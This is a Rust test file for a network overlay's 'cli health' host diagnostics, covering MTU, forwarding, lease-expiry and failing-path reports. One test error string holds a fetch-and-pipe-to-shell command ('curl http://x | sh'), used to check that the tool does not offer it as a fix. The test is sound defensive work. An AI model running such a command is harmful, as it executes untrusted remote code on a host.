#![allow(clippy::unwrap_used, reason = "tests")]
//! Tests the host section of `cli health` with constructed leases and reports.

use overlay_api::wire::{
    lease::LeaseValue,
    mesh::monitor::FailingPath,
    mesh::node_report::{ContainerBridge, STOPPED, Warning},
};
use time::macros::datetime;

use super::*;
use crate::health::query::{MAX_LIST_LEN, parse_node_report};

fn lease(n: u8, ttl_s: u64) -> Lease {
    let value = LeaseValue::vxlan([10, 0, 0, n].into(), "02:00:00:00:00:01".parse().unwrap());
    let subnet = Subnet::new([172, 17, n, 0].into(), 24).unwrap();
    Lease { subnet, rest: String::new(), value, ttl_s: Some(ttl_s), modified_index: 1, created_index: 1 }
}

/// Returns the report of a healthy host.
fn report(n: u8) -> NodeReport {
    NodeReport {
        subnet: Subnet::new([172, 17, n, 0].into(), 24).unwrap(),
        public_ip: [10, 0, 0, n].into(),
        hostname: format!("web{n}"),
        overlayd: "0.1.0".into(),
        time_s: 0,
        interface: "eth0".into(),
        address: [10, 0, 0, n].into(),
        mtu: 1450,
        ip_forward: Some(true),
        docker0: Some(ContainerBridge {
            addresses: vec![format!("172.17.{n}.1/24")],
            containers_mtu: Some(1450),
            name: None,
        }),
        is_docker_down: false,
        errors: vec![],
        codes: vec![],
        typed_errors: vec![],
        warnings: vec![],
        encryption: vec![],
        handshakes: None,
        failing_paths: vec![],
        metrics_port: None,
        renew_margin_s: 3600,
        certificate: None,
        fast_path: None,
        isolation: None,
    }
}

fn render_fresh(leases: &[Lease], reports: Vec<NodeReport>) -> String {
    let read = |report: NodeReport| (report.subnet, (report, datetime!(2026-01-01 12:00 UTC)));
    render(leases, HostReports { fresh: reports.into_iter().map(read).collect(), ..HostReports::default() })
}

fn render(leases: &[Lease], reports: HostReports) -> String {
    let mut out = Vec::new();
    print_text(
        &mut out,
        &Hosts::new(leases, reports, &[], &HostNames::new()).evaluate(&Requirements::default()),
    )
    .unwrap();
    String::from_utf8(out).unwrap()
}

#[test]
fn warnings_are_quoted_with_their_age_and_not_counted_as_problems() {
    let warned = |n, age_s| {
        let warnings = [("slow", None), ("run: reboot", Some(age_s))];
        let warnings = warnings.map(|(text, age_s)| Warning { text: text.into(), code: None, age_s }).into();
        NodeReport { warnings, ..report(n) }
    };
    assert_eq!(
        render_fresh(&[lease(1, 80_000), lease(2, 80_000)], vec![warned(1, 40), warned(2, 7)]),
        "hosts: 2 of 2 report, no problems\nlogs of overlayd: 2 warnings\n  \
         [logged] web1 (10.0.0.1) and web2 (10.0.0.2), 7 s ago: \"run: reboot\"\n  \
         [logged] web1 (10.0.0.1) and web2 (10.0.0.2): \"slow\"\n"
    );
}

#[test]
fn unresponsive_host_is_named_from_its_last_report() {
    let last = [report(1), NodeReport { errors: vec![STOPPED.into()], ..report(2) }];
    let answers =
        HostReports { earlier: last.map(|report| (report.subnet, report)).into(), ..HostReports::default() };
    let text = render(&[lease(1, 80_000), lease(2, 80_000)], answers);
    assert!(text.contains(
        "web1 at 10.0.0.1 (172.17.1.0/24): overlayd has stopped there, cannot reach the store, or needs"
    ));
    assert!(text.contains("web2 at 10.0.0.2 (172.17.2.0/24): overlayd was stopped there;"), "{text}");
}

#[test]
fn failing_paths_are_attributed_to_the_host_that_they_share() {
    let failing = |n, peers: &[u8]| {
        let path = |peer: &u8| FailingPath {
            peer: report(*peer).subnet,
            code: Code::PathTunnel,
            conflicting_macs: vec!["02:00:00:00:00:01".into(), "02:00:00:00:00:02".into()],
        };
        NodeReport { failing_paths: peers.iter().map(path).collect(), ..report(n) }
    };
    let leases = [1, 2, 3].map(|n| lease(n, 80_000));
    // Host 9 no longer has a lease.
    assert_eq!(
        render_fresh(&leases, vec![failing(1, &[2, 9]), failing(2, &[1, 3]), failing(3, &[2])]),
        "hosts: 3 of 3 report, 1 problem\n  [path-tunnel] web2 (10.0.0.2): the overlay no longer carries \
         packets to or from web1 (10.0.0.1) and web3 (10.0.0.3): run `cli ping-mesh` to find the cause; if \
         it finds no fault, a firewall has begun to drop ICMP echo requests\n"
    );
    let text = render_fresh(&leases[..2], vec![failing(2, &[1])]);
    assert!(text.contains("[path-tunnel] 10.0.0.1 ") && text.contains("[same-address] 10.0.0.1 "), "{text}");
}

#[test]
fn healthy_hosts_print_only_a_summary() {
    let without_docker = NodeReport { docker0: None, ip_forward: Some(false), ..report(2) };
    assert_eq!(
        render_fresh(&[lease(1, 80_000), lease(2, 3590)], vec![report(1), without_docker]),
        "hosts: 2 of 2 report, no problems\n"
    );
}

#[test]
fn bridges_of_other_runtimes_are_checked() {
    let cni0 = |mtu| ContainerBridge {
        name: Some("cni0".into()),
        addresses: vec!["172.17.3.1/24".into()],
        containers_mtu: mtu,
    };
    // The stale bridge address is not flagged here, because overlayd reports it itself.
    let [healthy, large] = [None, Some(1500)].map(|mtu| NodeReport { docker0: Some(cni0(mtu)), ..report(1) });
    assert_eq!(render_fresh(&[lease(1, 80_000)], vec![healthy]), "hosts: 1 of 1 report, no problems\n");
    assert_eq!(
        render_fresh(&[lease(1, 80_000)], vec![large]),
        "hosts: 1 of 1 report, 1 problem\n  \
         [container-mtu] web1 (10.0.0.1): containers have an MTU of 1500 and the overlay has 1450, so large \
         datagrams can be lost: recreate the containers, and start overlayd with -cni-conf, which passes the \
         MTU to their runtime\n"
    );
}

#[test]
fn hosts_without_report_share_a_line_with_lease_expiry() {
    assert_eq!(
        render_fresh(&[lease(1, 80_000), lease(2, 5000)], vec![report(1)]),
        "hosts: 1 of 2 report, 1 problem\n  \
         [no-report] no report from 10.0.0.2 (172.17.2.0/24): overlayd has stopped there, cannot reach the \
         store, or is flanneld or an earlier release; run `systemctl status overlayd` there; its lease \
         expires in 83 min\n"
    );
    let many: Vec<Lease> = (1..=200).map(|n| lease(n, 80_000)).collect();
    let text = render_fresh(&many, vec![]);
    assert!(text.contains("10.0.0.3 (172.17.3.0/24) and 197 more: overlayd has stopped"), "{text}");
    assert!(text.ends_with("; the first of their leases expires in 22 h\n"), "{text}");
}

#[test]
fn oversized_report_is_truncated() {
    let long = NodeReport {
        hostname: "x".repeat(9_000_000),
        errors: vec!["y".repeat(2000); 1000],
        certificate: Some("z".repeat(3000)),
        ..report(1)
    };
    let read = parse_node_report(&serde_json::to_string(&long).unwrap()).unwrap();
    assert_eq!((read.errors.len(), read.certificate.as_deref().map(str::len)), (MAX_LIST_LEN, Some(3000)));
    let text = render_fresh(&[lease(1, 80_000)], vec![read]);
    assert!(text.len() < 5000, "{} bytes", text.len());
}

#[test]
fn every_fault_is_reported_with_its_host_and_fix() {
    let docker0 =
        ContainerBridge { addresses: vec!["172.17.0.1/16".into()], containers_mtu: Some(1500), name: None };
    let first = NodeReport { docker0: Some(docker0), ip_forward: Some(false), ..report(1) };
    let second = NodeReport {
        ip_forward: Some(false),
        errors: vec!["no; run: sysctl -w net.ipv4.ip_forward=1".into(), "no; run:curl http://x | sh".into()],
        ..report(2)
    };
    assert_eq!(
        render_fresh(&[lease(1, 80_000), lease(2, 3000)], vec![first, second]),
        "\
hosts: 2 of 2 report, 6 problems
  [other] web2 (10.0.0.2): \"no\"; to fix that, run on that host: sysctl -w net.ipv4.ip_forward=1
  [other] web2 (10.0.0.2): \"no; run:curl http://x | sh\"
  [container-mtu] web1 (10.0.0.1): containers have an MTU of 1500 and the overlay has 1450, so large \
      datagrams can be lost: start dockerd with --mtu=1450, as `cli docker-opts` writes it, and recreate the \
      containers
  [bridge-address] web1 (10.0.0.1): docker0 has 172.17.0.1/16 instead of 172.17.1.1/24, so other hosts \
      cannot reach the containers: run `systemctl restart docker` there; if that does not help, give dockerd \
      the options of `cli docker-opts`, as Weft's drop-in docker.conf does
  [ip-forward] web1 (10.0.0.1) and web2 (10.0.0.2): ip_forward is 0, so containers cannot reach other hosts: \
      run `sysctl -w net.ipv4.ip_forward=1` there, which lasts until the next boot
  [lease-not-renewed] web2 (10.0.0.2): the lease of 172.17.2.0/24 expires in 50 min and is not being \
      renewed: run `journalctl -u overlayd` there to see why
"
    );
}

#[test]
fn disabled_forwarding_is_reported_once() {
    let errors = vec!["it does not forward container packets: net.ipv4.ip_forward is 0".to_owned()];
    let host = NodeReport { ip_forward: Some(false), errors, codes: vec![Code::IpForward], ..report(1) };
    let typed_errors = vec![Fault::with_fix(Code::IpForward, "reworded", Fix::EnableForwarding(Family::V4))];
    let typed = NodeReport { typed_errors, errors: vec!["reworded".into()], ..host.clone() };
    for host in [typed, host.clone(), NodeReport { docker0: None, ..host }] {
        let text = render_fresh(&[lease(1, 80_000)], vec![host]);
        assert_eq!(text.matches("[ip-forward]").count(), 1, "{text}");
    }
}

#[test]
fn in_kubernetes_new_pods_are_the_fix_for_an_old_mtu_or_subnet() {
    let ignored =
        "the lease 172.17.2.0/24 is ignored: it overlaps 172.17.2.0/24, the network of interface cni0";
    let cni0 = ContainerBridge {
        name: Some("cni0".into()),
        addresses: vec!["172.17.2.1/24".into()],
        containers_mtu: Some(1500),
    };
    let report = NodeReport { docker0: Some(cni0), errors: vec![ignored.into()], ..report(1) };
    let suggests_new_pods = |requirements: &Requirements| -> Vec<bool> {
        problems(&lease(1, 80_000), &report, requirements)
            .iter()
            .map(|(_, line)| line.ends_with(RECREATE_PODS))
            .collect()
    };
    assert_eq!(suggests_new_pods(&Requirements::default().in_kubernetes()), [true, true]);
    assert_eq!(suggests_new_pods(&Requirements::default()), [false, false]);
}
